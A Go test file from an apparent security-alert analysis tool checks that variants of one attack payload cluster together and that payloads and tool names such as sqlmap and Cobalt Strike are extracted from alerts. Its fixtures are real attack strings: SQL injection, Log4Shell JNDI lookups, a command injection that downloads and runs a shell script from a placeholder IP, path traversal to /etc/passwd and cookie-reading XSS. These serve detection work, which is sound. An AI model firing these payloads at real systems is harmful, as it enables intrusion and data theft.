package correlate

import (
	"slices"
	"strings"
	"testing"

	"fengsui/analyze/alert"
)

func TestVariantsOfAPayloadAreSimilarAndOtherPayloadsAreNot(t *testing.T) {
	families := [][]string{
		{
			"' UNION ALL SELECT NULL,CONCAT(0x7171,user()),NULL-- a",
			"'  union+all+select null,concat(0x716b,user()),null,null-- Zq",
		},
		{"' AND (SELECT 4821 FROM (SELECT(SLEEP(5)))qWer)-- x", "' AND (SELECT 77 FROM (SELECT(SLEEP(10)))ZzTk)-- y"},
		{"${jndi:ldap://198.51.100.7:1389/Basic/Command/a}", "${jndi:ldap://203.0.113.200:389/Basic/Command/b}"},
		{";wget http://198.51.100.7/x.sh -O /tmp/x;sh /tmp/x", ";wget http://192.0.2.1/y.sh -O /tmp/y;sh /tmp/y"},
		{"../../../../etc/passwd", "../../../../../../etc/passwd"},
		{"<script>alert(document.cookie)</script>", "<SCRIPT>alert(document.domain)</SCRIPT>"},
	}
	var a, b Sketch
	for i, one := range families {
		for j, other := range families {
			a.Set(one[0])
			b.Set(other[1])
			if got := a.Similarity(&b); got >= SimilarFrom != (i == j) {
				t.Errorf("%q and %q: %d %%", one[0], other[1], got)
			}
		}
	}
	if a.Set("' or 1"); a.Similarity(&a) != 0 {
		t.Error("a payload of a few bytes resembles something")
	}
}

func TestPayloadsAndToolsAreReadFromAlerts(t *testing.T) {
	const line = `1.2.3.4 - - [01/Jan/2026:10:00:00 +0800] "GET /a.php?id=1%27%20or%20sleep(5) HTTP/1.1" 200 5`
	got := []string{
		PayloadOf("web",
			map[string][]string{"why": {"GET /: …", "Payload: " + strings.Repeat("x", 300), "Status 200"}}, ""),
		PayloadOf(alert.Sigma, nil, line),
		PayloadOf(alert.Sigma, nil, "Failed password for root"),
		PayloadOf("scenario", nil, line),
		ToolOf("ET SCAN Sqlmap SQL Injection Scan"),
		ToolOf("ET MALWARE Cobalt Strike Beacon"),
		ToolOf("ET INFO Unmapped port"),
		FamilyOf(map[string][]string{"malware_family": {"Cobalt_Strike"}}), FamilyOf(nil),
	}
	want := []string{
		strings.Repeat("x", PayloadBytesMax),
		"id=1' or sleep(5)",
		"",
		"",
		"sqlmap",
		"cobaltstrike",
		"",
		"cobaltstrike",
		"",
	}
	if !slices.Equal(got, want) || !slices.IsSorted(tools) {
		t.Errorf("got %q; the tools are sorted: %t", got, slices.IsSorted(tools))
	}
}
